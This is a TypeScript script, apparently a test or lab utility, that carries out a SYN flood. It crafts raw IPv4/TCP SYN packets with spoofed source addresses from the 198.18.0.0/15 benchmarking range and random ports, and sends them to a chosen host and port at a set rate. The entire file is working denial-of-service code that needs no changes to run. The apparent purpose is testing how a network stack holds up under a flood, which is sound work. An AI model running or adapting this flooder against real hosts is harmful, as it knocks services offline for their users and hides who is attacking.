/**
 * A SYN flood with spoofed source addresses, sent from the current namespace. `flood.ts ADDRESS PORT RATE MS` sends
 * RATE SYNs per second to a port and prints how many it sent. Needs root.
 */
import * as libc from "../../src/kernel/libc.ts";

const [, , target = "", port = "", rate = "", duration = ""] = process.argv;
const SOCK_RAW = 3;
const IPPROTO_RAW = 255;
const IPPROTO_TCP = 6;
const SYN = 0x02;
const everyMs = 10;

const address = Buffer.from(target.split(".").map(Number));
const packet = Buffer.alloc(40);
// IPv4: the kernel fills in lengths, identification and checksum of a raw packet.
packet.writeUInt8(0x45, 0);
packet.writeUInt16BE(packet.length, 2);
packet.writeUInt8(64, 8);
packet.writeUInt8(IPPROTO_TCP, 9);
address.copy(packet, 16);
// TCP
packet.writeUInt16BE(Number(port), 22);
packet.writeUInt16BE((5 << 12) | SYN, 32);
packet.writeUInt16BE(64_000, 34);

/** Returns a SYN from a random port and a random address in the reserved range 198.18.0.0/15. */
function next(random: () => number): Buffer {
  packet.writeUInt32BE((0xc612_0000 | Math.floor(random() * 0x2_0000)) >>> 0, 12);
  packet.writeUInt16BE(1024 + Math.floor(random() * 60_000), 20);
  packet.writeUInt32BE(Math.floor(random() * 2 ** 32), 24);
  packet.writeUInt16BE(0, 36);
  // The pseudo header: addresses, protocol, length of the segment.
  let sum = IPPROTO_TCP + 20;
  for (let at = 12; at < 40; at += 2) sum += packet.readUInt16BE(at);
  while (sum > 0xffff) sum = (sum & 0xffff) + (sum >>> 16);
  packet.writeUInt16BE(~sum & 0xffff, 36);
  return packet;
}

const fd = libc.socket(libc.AF_INET, SOCK_RAW, IPPROTO_RAW);
const to = Buffer.alloc(16);
to.writeUInt16LE(libc.AF_INET, 0);
address.copy(to, 4);
libc.connect(fd, to);
const began = Date.now();
let sent = 0;
const timer = setInterval(() => {
  const due = Math.min(Number(duration), Date.now() - began) * (Number(rate) / 1000);
  for (; sent < due; sent++) libc.send(fd, next(Math.random));
  // A machine that is too slow for the rate still sends the full count.
  if (sent < Number(duration) * (Number(rate) / 1000)) return;
  clearInterval(timer);
  libc.close(fd);
  console.log(sent);
}, everyMs);
